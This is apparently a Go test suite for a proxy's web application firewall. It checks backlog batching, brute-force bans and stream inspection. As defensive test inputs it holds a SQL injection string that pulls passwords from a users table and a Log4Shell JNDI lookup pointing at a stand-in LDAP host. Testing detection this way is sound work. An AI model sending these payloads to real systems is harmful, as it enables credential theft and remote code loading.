package proxy

import (
	"fmt"
	"math/rand/v2"
	"net/http"
	"strings"
	"sync"
	"sync/atomic"
	"testing"
	"time"

	"github.com/google/go-cmp/cmp"

	"sluice/internal/testkit"
	"sluice/internal/testkit/long"
	"sluice/proxy/firewall"
	"sluice/telemetry/payload"
)

const (
	detecting     = "waf: {mode: detect, engine: {time: 1m, concurrency: 1024}}\nlimits: {anonymous: {requests: 100000}}\n"
	openRoute     = "routes: [{path: /*, service: app, auth: none, request: {headers: {remove: [X-Note]}}}]\n"
	attackInQuery = "?q=1%27%20UNION%20SELECT%20password%20FROM%20users--"
)

// holdBacklog lets requests wait in the backlog until the test asks for their reports.
func (f *fixture) holdBacklog() {
	f.stopBacklog()
	f.backlog.setTimer(time.NewTimer(time.Hour))
}

// sendMixed sends the request with this number. Some have an attack in the query, in a field that the route removes,
// or in a small or a large body.
func (f *fixture) sendMixed(n int) {
	g := rand.New(rand.NewPCG(uint64(n), 1))
	pick := func(usual, attack string) string {
		if g.IntN(8) == 0 {
			return attack
		}
		return usual
	}
	path := fmt.Sprint("/items/", n, pick("?page=2", attackInQuery))
	fields := []string{fmt.Sprint("X-Request-Id: request-", n), "X-Note: " + pick("hello", "${jndi:ldap://a.example/x}")}
	if g.IntN(2) == 0 {
		f.get(path, fields...)
		return
	}
	filler := strings.Repeat("good day ", []int{1, 20, 1000}[g.IntN(3)])
	content := fmt.Sprintf(`{"text":%q,"note":%q}`, filler, pick("thanks", "1' UNION SELECT password FROM users--"))
	if a := f.do("POST", path, strings.NewReader(content), append(fields, "Content-Type: application/json")...); a.body != content {
		f.t.Errorf("request %d comes back as %q", n, a.body)
	}
}

func TestTheBacklogChangesNoVerdictAndLosesNoLine(t *testing.T) {
	long.Test(t)
	const clients, each = 4, backlogSize
	verdicts := func(inBatches bool) map[any]any {
		g := newFixture(t, http.HandlerFunc(echo), detecting+openRoute)
		if !inBatches {
			g.stopBacklog()
		}
		var wg sync.WaitGroup
		for client := range clients {
			wg.Go(func() {
				for n := range each {
					g.sendMixed(client*each + n)
				}
			})
		}
		wg.Wait()
		byRequest := map[any]any{}
		for _, line := range g.lines() {
			byRequest[line["request_id"]] = line["waf"]
		}
		if added := g.backlog.added.Load(); (added > 0) != inBatches || g.backlog.reported.Load() != added {
			t.Errorf("the backlog has taken %d requests, and reported %d", added, g.backlog.reported.Load())
		}
		g.awaitMemory(0)
		return byRequest
	}
	want, got := verdicts(false), verdicts(true)
	if diff := cmp.Diff(want, got); diff != "" {
		t.Errorf("findings differ (-at once +in batches):\n%s", diff)
	}
	found := 0
	for _, findings := range got {
		if findings != nil {
			found++
		}
	}
	if len(got) != clients*each || found < len(got)/8 || found > len(got)/2 {
		t.Errorf("%d lines, %d of them with findings", len(got), found)
	}
}

func TestAttacksOfOneBatchWaitForTheEngine(t *testing.T) {
	g := newFixture(t, http.HandlerFunc(echo), strings.Replace(detecting, "1024", "1", 1)+openRoute)
	const attacks = backlogSize / 4
	for n := range attacks {
		g.get(fmt.Sprint("/items/", n, attackInQuery))
	}
	g.awaitVerdicts()
	if found := strings.Count(g.events.text(), "942100"); found != attacks {
		t.Errorf("%d of %d attacks are in the security log", found, attacks)
	}
}

func TestGuessesDoNotWaitInTheBacklog(t *testing.T) {
	var guesses atomic.Int64
	g := newFixture(t, http.HandlerFunc(func(w http.ResponseWriter, _ *http.Request) {
		guesses.Add(1)
		w.WriteHeader(http.StatusUnauthorized)
	}), "waf: {detector: {mode: enforce, brute_force: {count: 5}}}\n"+openRoute, "trusted_proxies: [127.0.0.1]")
	g.holdBacklog()
	for range 20 {
		g.do("POST", "/otp", nil, "X-Forwarded-For: 203.0.113.1")
		testkit.Await(t, "the request has ended", func() bool { return g.serving.Load() == 0 })
	}
	if guesses.Load() != 5 {
		t.Errorf("%d guesses have reached the service, want 5", guesses.Load())
	}
}

func TestSuccessesReachADetectorThatBansBeforeLaterFailures(t *testing.T) {
	for mode, want := range map[string]bool{"enforce": true, "observe": false} {
		g := newFixture(t, http.HandlerFunc(echo), "waf: {detector: {mode: "+mode+"}}\n"+openRoute)
		g.holdBacklog()
		g.get("/items")
		testkit.Await(t, "the request has ended", func() bool { return g.serving.Load() == 0 })
		if got := g.backlog.queue[0].observed; got != want {
			t.Errorf("%s: the detector knows of a request that waits: %t, want %t", mode, got, want)
		}
		g.awaitVerdicts()
	}
}

func TestDetectedAttacksDoNotWaitInTheBacklogIfTheyLeadToABan(t *testing.T) {
	enforcing := strings.Replace(detecting, "mode: detect", "mode: detect, detector: {mode: enforce}", 1)
	g := newFixture(t, http.HandlerFunc(echo), enforcing+openRoute)
	g.holdBacklog()
	g.get("/items" + attackInQuery)
	g.do("POST", "/items", strings.NewReader(attackInQuery[1:]), "Content-Type: application/x-www-form-urlencoded")
	g.get("/items")
	g.awaitVerdicts()
	if waited := g.backlog.added.Load(); waited != 1 {
		t.Errorf("%d requests have waited, want only the harmless one", waited)
	}
}

func TestRequestsThatHoldMuchMemoryDoNotWaitInTheBacklog(t *testing.T) {
	g := newFixture(t, http.HandlerFunc(echo), detecting+openRoute)
	g.holdBacklog()
	waits := func(path string, fields ...string) bool {
		before := g.backlog.added.Load()
		g.get(path, fields...)
		g.awaitVerdicts()
		return g.backlog.added.Load() > before
	}
	if !waits("/items", "Cookie: a="+strings.Repeat("b", 4000)) {
		t.Error("an ordinary request does not wait")
	}
	large := strings.Repeat("a", backlogHeadBytes)
	if waits("/items?q="+large) || waits("/items", "X-Note: "+large) {
		t.Error("a request with a large head waits")
	}
	g.deps.Payloads.Use([]payload.Rule{{Name: "all", Sample: 1, Until: time.Now().Add(time.Hour)}})
	if waits("/items") {
		t.Error("a request with a captured payload waits")
	}
}

type brokenInspection struct{ firewall.PendingVerdict }

func (brokenInspection) TryRecord(firewall.Exchange) bool { panic("a bug in the firewall") }

func TestAPanicInABatchLosesNoLineAndNoPlace(t *testing.T) {
	g := newFixture(t, http.HandlerFunc(echo), detecting+openRoute)
	g.panics = true
	g.holdBacklog()
	for range 3 {
		g.get("/items")
	}
	testkit.Await(t, "the requests have ended", func() bool { return g.serving.Load() == 0 })
	g.backlog.queue[0].pendingVerdict = brokenInspection{}
	g.backlog.queue[1].listener = nil // its metrics cannot be counted
	if lines := g.lines(); len(lines) != 3 || g.backlog.reported.Load() != 3 {
		t.Errorf("%d lines and %d free places, want 3 of each", len(lines), g.backlog.reported.Load())
	}
}

func TestCatchUpMakesARequestKnown(t *testing.T) {
	g := newFixture(t, http.HandlerFunc(echo), detecting+openRoute)
	id := g.get("/items").Header.Get("X-Request-Id")
	testkit.Await(t, "the request has ended", func() bool { return g.serving.Load() == 0 })
	g.CatchUp()
	if _, _, known := g.deps.Traces.Find(id); !known {
		t.Error("the request cannot be explained")
	}
}

func TestAStreamIsInspectedWhenItOpens(t *testing.T) {
	g := newFixture(t, http.HandlerFunc(silentStreams), detecting+openRoute)
	attack := []string{"${jndi:ldap://a.example/x}"}
	g.beginStream("GET", http.Header{"X-Note": attack})
	g.beginStream("GET", http.Header{"X-Note": attack, "Upgrade": {"websocket"}, "Connection": {"Upgrade"}})
	testkit.Await(t, "both attacks are in the security log", func() bool {
		return strings.Count(g.events.text(), "944150") == 2
	})
}
